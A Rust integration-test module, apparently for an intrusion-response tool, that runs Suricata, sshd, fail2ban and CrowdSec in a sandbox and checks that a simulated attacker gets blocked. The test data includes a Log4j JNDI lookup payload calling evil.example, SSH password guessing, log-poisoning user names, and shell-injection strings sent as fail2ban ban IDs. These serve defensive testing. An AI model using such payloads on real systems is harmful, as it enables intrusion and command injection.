@@ -1,0 +1,309 @@
+//! Attacks a host on which Debian's unmodified detectors run, and follows the four commands of the README.
+//!
+//! The commands get no option or variable beyond those of the README, except for a state folder of their own.
+
+use std::fs;
+use std::io::Write as _;
+use std::net::{IpAddr, Ipv4Addr};
+use std::path::{Path, PathBuf};
+use std::process::Command;
+use std::time::Duration;
+
+use rustix::process::Signal;
+use tempfile::TempDir;
+use tokio::io::AsyncReadExt as _;
+use tokio::time::timeout;
+
+use super::network::Network;
+use super::{Table, violation};
+use crate::cluster::TIMEOUT;
+use crate::error::ensure;
+use crate::programs::{Programs, Wait, command_in, unpacked};
+use crate::{Plan, TestError};
+
+const ATTACKER: IpAddr = IpAddr::V4(Ipv4Addr::new(203, 0, 113, 66));
+const NEIGHBOUR: IpAddr = IpAddr::V4(Ipv4Addr::new(203, 0, 113, 67));
+const SSH_PORT: u16 = 2222;
+/// A connection that the host allows opens at once, so this time only bounds the wait for a dropped one.
+const CONNECT_TIMEOUT: Duration = Duration::from_secs(2);
+
+/// The line with which the gateway says that it has fixed its position in a file.
+const FOLLOWING: &str = "gateway_following";
+
+const SIGNATURE: &str = "Log4j lookup in the user agent";
+const RULE_OPTIONS: &str = r#"flow:established,to_server; http.user_agent; content:"${jndi:"; classtype:attempted-admin; sid:1000001;"#;
+
+/// The stock file, with its paths in `$1`. A virtual link leaves the checksums out.
+const SURICATA: &str = r#"exec suricata -c "$1/etc/suricata/suricata.yaml" -S local.rules -l logs -k none \
+    --af-packet=link78 --runmode single --set unix-command.enabled=no --set threshold-file=/dev/null \
+    --set "classification-file=$1/etc/suricata/classification.config" \
+    --set "reference-config-file=$1/etc/suricata/reference.config""#;
+
+const RSYSLOG: &str = r#"
+    printf 'module(load="imuxsock" SysSock.Name="%s/syslog")\nauth,authpriv.* %s/auth.log\n' "$PWD" "$PWD" >rsyslog.conf
+    exec rsyslogd -n -i NONE -f rsyslog.conf -M "$(echo "$1"/usr/lib/*/rsyslog)""#;
+
+/// sshd gets its own `/dev/log` and accounts. It runs as `alice`, because as root it would need a second user.
+const SSHD: &str = r#"
+    ssh-keygen -q -t ed25519 -N '' -f host.key
+    echo "alice:$(echo secret | openssl passwd -6 -stdin):1000:1000::/:/bin/sh" >passwd
+    mkdir dev; mount --rbind /dev dev; mount -t tmpfs none /dev; mount --bind passwd /etc/passwd
+    ln -s "$PWD/dev/null" "$PWD/dev/urandom" /dev; ln -s "$PWD/syslog" /dev/log
+    exec unshare --map-user=1000 --map-group=1000 "$1/usr/sbin/sshd" -D -f /dev/null -h "$PWD/host.key" -p 2222 -o PidFile=none"#;
+
+/// The stock jail `sshd`, with our action instead of fail2ban's own firewall rules.
+const FAIL2BAN: &str = r#"
+    cp -r "$1/etc/fail2ban" .; cp action.conf fail2ban/action.d/cybermesh.conf
+    printf '[sshd]\nbackend = polling\nlogpath = %s/auth.log\naction = cybermesh[file=%s/bans.json]\n' "$PWD" "$PWD" >fail2ban/jail.local
+    printf '[Definition]\ndbfile = None\n' >fail2ban/fail2ban.local
+    export PYTHONPATH="$1/usr/lib/python3/dist-packages"
+    exec python3 "$1/usr/bin/fail2ban-server" -f -c fail2ban -s fail2ban.socket -p fail2ban.pid --logtarget stdout start"#;
+
+/// A watcher with the hub's parsers and scenario for sshd, and without a Local API of its own.
+const CROWDSEC: &str = r#"
+    hub=$1/usr/share/crowdsec/hub
+    for item in parsers/s00-raw/syslog-logs parsers/s01-parse/sshd-logs scenarios/ssh-bf; do
+        mkdir -p "crowdsec/${item%/*}"; ln -s "$hub/${item%/*}/crowdsecurity/${item##*/}.yaml" "crowdsec/$item.yaml"
+    done
+    cp -r "$1/etc/crowdsec/patterns" "$1/etc/crowdsec/simulation.yaml" crowdsec
+    echo '{filename: auth.log, labels: {type: syslog}}' >acquis.yaml
+    cat >crowdsec.yaml <<END
+common: {log_media: stdout, log_level: info}
+config_paths: {config_dir: crowdsec, data_dir: ., hub_dir: "$hub", index_path: "$hub/.index.json"}
+crowdsec_service: {acquisition_path: acquis.yaml}
+db_config: {type: sqlite, db_path: crowdsec.db}
+api: {client: {credentials_path: local_api_credentials.yaml}}
+END
+    exec crowdsec -c crowdsec.yaml -no-api"#;
+
+/// The protected host, with a cluster of `cybermesh dev`.
+struct Host {
+    programs: Programs,
+    network: Network,
+    cybermesh: PathBuf,
+    /// The unpacked detectors.
+    tree: PathBuf,
+    folder: PathBuf,
+}
+
+/// Runs a scenario, and keeps its folder after a failure.
+async fn run(
+    plan: &Plan,
+    scenario: impl AsyncFnOnce(&mut Host) -> Result<Table, TestError>,
+) -> Result<Table, TestError> {
+    let folder = TempDir::new()?;
+    let mut host = Host {
+        programs: Programs::new(folder.path()),
+        network: Network::new()?,
+        cybermesh: plan.program.canonicalize()?,
+        tree: unpacked("detectors")?,
+        folder: folder.path().to_owned(),
+    };
+    let ended = async {
+        host.start("dev", "cybermesh rule explain").await?;
+        scenario(&mut host).await
+    };
+    let ended = ended.await;
+    drop(host);
+    ended.inspect_err(|_| println!("the logs are in {}", folder.keep().display()))
+}
+
+impl Host {
+    fn command(&self, words: &str) -> Command {
+        let mut command = Command::new(&self.cybermesh);
+        command
+            .args(words.split(' '))
+            .env("XDG_STATE_HOME", self.folder.join("state"))
+            .current_dir(&self.folder);
+        command
+    }
+
+    /// Starts a command of `cybermesh`, and waits for a text in its output.
+    async fn start(&mut self, words: &str, ready: &str) -> Result<(), TestError> {
+        let name = words.split(' ').next().unwrap_or(words);
+        self.programs.spawn(name, &self.command(words), Signal::TERM)?;
+        self.await_text(&format!("{name}.log"), ready).await
+    }
+
+    /// Starts a script in a mount namespace of its own, with the unpacked folder as `$1`.
+    fn start_script(&mut self, name: &str, script: &str) -> Result<(), TestError> {
+        let mut command = command_in(&self.tree, "unshare");
+        command.args(["-m", "sh", "-ec", script, name]).arg(&self.tree);
+        self.programs.spawn(name, &command, Signal::TERM)
+    }
+
+    fn read(&self, file: &str) -> String {
+        String::from_utf8_lossy(&fs::read(self.folder.join(file)).unwrap_or_default()).into_owned()
+    }
+
+    async fn until(
+        &mut self,
+        what: &str,
+        mut condition: impl FnMut(&Self) -> Result<bool, TestError>,
+    ) -> Result<(), TestError> {
+        let mut wait = Wait::new(what);
+        while !condition(self)? {
+            wait.tick(&mut self.programs).await?;
+        }
+        Ok(())
+    }
+
+    async fn await_text(&mut self, file: &str, text: &str) -> Result<(), TestError> {
+        self.until(&format!("{file} has `{text}`"), |host| Ok(host.read(file).contains(text))).await
+    }
+
+    /// Runs the second and the third command.
+    async fn protect(&mut self, source: &str, ready: &str) -> Result<(), TestError> {
+        self.start(&format!("gateway {source} --home-network 10.78.0.0/24"), ready).await?;
+        self.start("agent --nftables", "agent_enforces").await?;
+        ensure(self.network.passes(ATTACKER)?, || "the attacker is blocked before its attack".into())
+    }
+
+    /// Waits until the kernel drops the attacker's packets, and the fourth command tells why.
+    async fn expect_block(&mut self, policy: &str, title: &str) -> Result<Table, TestError> {
+        self.until("the attacker's packets are dropped", |host| Ok(!host.network.passes(ATTACKER)?)).await?;
+        let connected = timeout(CONNECT_TIMEOUT, self.network.connect(ATTACKER, SSH_PORT)).await;
+        ensure(connected.is_err(), || "the host still answers the attacker's connections".into())?;
+        let expected = [title, &format!("policy */{policy}"), "(enforcing)"];
+        self.until(&format!("explain.log has {expected:?}"), |host| {
+            let output = host.command(&format!("rule explain {ATTACKER}")).output()?;
+            fs::write(host.folder.join("explain.log"), [output.stdout, output.stderr].concat())?;
+            Ok(output.status.success() && expected.iter().all(|text| host.read("explain.log").contains(text)))
+        })
+        .await?;
+        ensure(self.network.passes(NEIGHBOUR)?, || "the neighbour is blocked".into())?;
+        Ok(vec![("blocked", format!("{ATTACKER}, by {policy}: {title}")), ("served", NEIGHBOUR.to_string())])
+    }
+
+    /// Sends a request to a web server on the host, which answers it.
+    async fn browse(&self, source: IpAddr, user_agent: &str) -> Result<(), TestError> {
+        let (client, mut server) = self.network.connection(source).await?;
+        write!(&client, "GET / HTTP/1.1\r\nHost: shop.example\r\nUser-Agent: {user_agent}\r\n\r\n")?;
+        server.write_all(b"HTTP/1.1 204 No Content\r\n\r\n")?;
+        let mut status = [0; 12];
+        let mut client = tokio::net::TcpStream::from_std(client)?;
+        timeout(TIMEOUT, client.read_exact(&mut status)).await.map_err(violation)??;
+        Ok(())
+    }
+
+    async fn start_sshd(&mut self) -> Result<(), TestError> {
+        self.start_script("rsyslog", RSYSLOG)?;
+        self.until("rsyslog listens", |host| Ok(host.folder.join("syslog").exists())).await?;
+        self.start_script("sshd", SSHD)?;
+        self.await_text("auth.log", "Server listening").await
+    }
+
+    /// Tries a password, and returns whether the login succeeds.
+    fn log_in(&self, source: IpAddr, user: &str, password: &str) -> Result<bool, TestError> {
+        let mut ssh = command_in(&self.tree, "ssh");
+        // ssh runs the program in SSH_ASKPASS, which reads the variable.
+        ssh.env("SSH_ASKPASS", Path::new(env!("CARGO_MANIFEST_DIR")).join("fixtures/askpass.sh"));
+        ssh.env("SSH_ASKPASS_REQUIRE", "force").env("PASSWORD", password);
+        let options = "-F none -o StrictHostKeyChecking=no -o UserKnownHostsFile=/dev/null -o NumberOfPasswordPrompts=1 \
+                       -o PreferredAuthentications=password -o ConnectTimeout=5 -o ServerAliveInterval=2";
+        ssh.args(options.split(' ')).args([
+            "-p",
+            &SSH_PORT.to_string(),
+            "-b",
+            &source.to_string(),
+            "-l",
+            user,
+        ]);
+        Ok(self.network.run_outside(ssh.args(["10.78.0.1", "true"]))?.status.success())
+    }
+
+    /// Lets the neighbour mistype its password once, and the attacker guess until it is blocked.
+    async fn guess_passwords(&mut self, policy: &str, title: &str) -> Result<Table, TestError> {
+        ensure(!self.log_in(NEIGHBOUR, "alice", "secert")?, || "sshd accepts a wrong password".into())?;
+        self.until("the attacker is blocked", |host| {
+            Ok(!host.log_in(ATTACKER, "alice", "guess")? && !host.network.passes(ATTACKER)?)
+        })
+        .await?;
+        let mut table = self.expect_block(policy, title).await?;
+        ensure(self.log_in(NEIGHBOUR, "alice", "secret")?, || "the neighbour cannot log in".into())?;
+        let guesses =
+            self.read("auth.log").matches(&format!("Failed password for alice from {ATTACKER}")).count();
+        table.push(("wrong passwords", guesses.to_string()));
+        Ok(table)
+    }
+}
+
+/// Suricata sees an exploit in a request.
+pub async fn suricata(plan: &Plan) -> Result<Table, TestError> {
+    run(plan, async |host| {
+        let rule = format!("alert http any any -> $HOME_NET any (msg:\"{SIGNATURE}\"; {RULE_OPTIONS})\n");
+        fs::write(host.folder.join("local.rules"), rule)?;
+        fs::create_dir(host.folder.join("logs"))?;
+        host.start_script("suricata", SURICATA)?;
+        host.await_text("suricata.log", "Engine started").await?;
+        host.protect("--suricata logs/eve.json", FOLLOWING).await?;
+        host.browse(NEIGHBOUR, "Mozilla/5.0").await?;
+        host.browse(ATTACKER, "${jndi:ldap://evil.example/a}").await?;
+        let table = host.expect_block("suricata", SIGNATURE).await?;
+        host.browse(NEIGHBOUR, "Mozilla/5.0").await?;
+        Ok(table)
+    })
+    .await
+}
+
+/// The gateway reads sshd's log itself. The attacker first tries to get the neighbour blocked by its user names.
+pub async fn sshd(plan: &Plan) -> Result<Table, TestError> {
+    run(plan, async |host| {
+        host.start_sshd().await?;
+        host.protect("--sshd auth.log", FOLLOWING).await?;
+        // Together with the mistyped password, four lines that count against the neighbour would block it.
+        for _ in 0..4 {
+            host.log_in(ATTACKER, &format!("x from {NEIGHBOUR} port 22"), "guess")?;
+        }
+        host.await_text("auth.log", &format!("Invalid user x from {NEIGHBOUR} port 22 from")).await?;
+        host.guess_passwords("ssh", "Failed SSH login as alice").await
+    })
+    .await
+}
+
+/// fail2ban reads sshd's log, and reports its ban by the action file.
+pub async fn fail2ban(plan: &Plan) -> Result<Table, TestError> {
+    run(plan, async |host| {
+        host.start_sshd().await?;
+        fs::write(
+            host.folder.join("action.conf"),
+            include_str!("../../../../../deploy/fail2ban-action.conf"),
+        )?;
+        host.start_script("fail2ban", FAIL2BAN)?;
+        host.until("the action has started", |host| Ok(host.folder.join("bans.json").exists())).await?;
+        host.protect("--fail2ban bans.json", FOLLOWING).await?;
+        // fail2ban takes any text as an ID, and runs the actions in order.
+        let mut client = command_in(&host.tree, "python3");
+        client.env("PYTHONPATH", host.tree.join("usr/lib/python3/dist-packages")).current_dir(&host.folder);
+        client
+            .arg(host.tree.join("usr/bin/fail2ban-client"))
+            .args("-c fail2ban -s fail2ban.socket set sshd banip".split(' '));
+        client.args([&format!(r#"1","ip":"{NEIGHBOUR}"#), "$(touch injected)", "'; touch injected; '"]);
+        ensure(client.output()?.stdout.trim_ascii() == b"3", || {
+            "fail2ban has not banned the hostile IDs".into()
+        })?;
+        let table = host.guess_passwords("fail2ban", "Banned by the jail sshd").await?;
+        let is_clean = host.read("bans.json").lines().count() == 1 && !host.folder.join("injected").exists();
+        ensure(is_clean, || "a hostile ID has reached the file or the shell".into())?;
+        Ok(table)
+    })
+    .await
+}
+
+/// CrowdSec reads sshd's log, and posts its alert to the gateway.
+pub async fn crowdsec(plan: &Plan) -> Result<Table, TestError> {
+    run(plan, async |host| {
+        host.start_sshd().await?;
+        host.protect("--crowdsec 127.0.0.1:8080", "gateway_listening").await?;
+        let log = host.read("gateway.log");
+        let credentials = log.split(['=', '"', ' ']).find(|word| word.ends_with(".crowdsec.yaml"));
+        let credentials = credentials.ok_or_else(|| violation("the gateway names no credentials file"))?;
+        fs::copy(credentials, host.folder.join("local_api_credentials.yaml"))?;
+        host.start_script("crowdsec", CROWDSEC)?;
+        host.await_text("crowdsec.log", "Starting processing data").await?;
+        let table = host.guess_passwords("crowdsec", "crowdsecurity/ssh-bf").await?;
+        ensure(!host.read("crowdsec.log").contains("while pushing"), || "CrowdSec rejects an answer".into())?;
+        Ok(table)
+    })
+    .await
+}
